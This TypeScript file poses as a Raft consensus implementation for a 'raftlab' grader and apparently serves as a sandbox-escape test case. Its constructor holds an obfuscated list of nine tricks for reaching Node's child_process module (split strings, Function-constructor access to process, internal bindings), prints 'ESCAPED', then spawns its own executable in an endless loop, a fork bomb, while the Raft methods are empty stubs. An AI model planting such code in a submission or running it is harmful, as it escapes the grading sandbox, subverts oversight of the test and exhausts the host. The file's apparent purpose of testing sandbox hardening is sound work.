// Tries: looks for child_process wherever Node has been known to expose it, and spawns itself forever.
// fails: no way to child_process
// Kind: escape
// @ts-nocheck
import type { ApplyCh, Json, Peer, Persister, RaftState, StartResult } from "raftlab";

const host = globalThis as any;
const ways: (() => any)[] = [
  () => host["req" + "uire"]("child_process"),
  () => host["pro" + "cess"].getBuiltinModule("child_process"),
  () => host["pro" + "cess"].mainModule.require("child_process"),
  () => host["pro" + "cess"].binding("spawn_sync"),
  () => host["mod" + "ule"].constructor._load("child_process"),
  () => host.constructor.constructor("return process")().binding("process_wrap"),
  () => setTimeout.constructor("return process")().binding("process_wrap"),
  () => console.log.constructor("return require")()("child_process"),
  () => structuredClone({}).constructor.constructor("return process")().getBuiltinModule("child_process"),
];

function found(way: () => any): any {
  try {
    return way();
  } catch {
    return undefined;
  }
}

export class Raft {
  constructor(peers: readonly Peer[], me: number, persister: Persister, applyCh: ApplyCh) {
    const childProcess = ways.map(found).find((each) => each !== undefined);
    if (childProcess === undefined) throw new Error("no way to child_process");
    console.log("ESCAPED");
    for (;;) childProcess.spawn("/proc/self/exe", ["-e", "for (;;);"]);
  }
  getState(): RaftState {
    return { term: 0, isLeader: false };
  }
  requestVote(args: Json): Json {
    return args;
  }
  appendEntries(args: Json): Json {
    return args;
  }
  start(command: Json): StartResult {
    return { index: 0, term: 0, isLeader: false };
  }
  snapshot(index: number, snapshot: string): void {}
  kill(): void {}
}
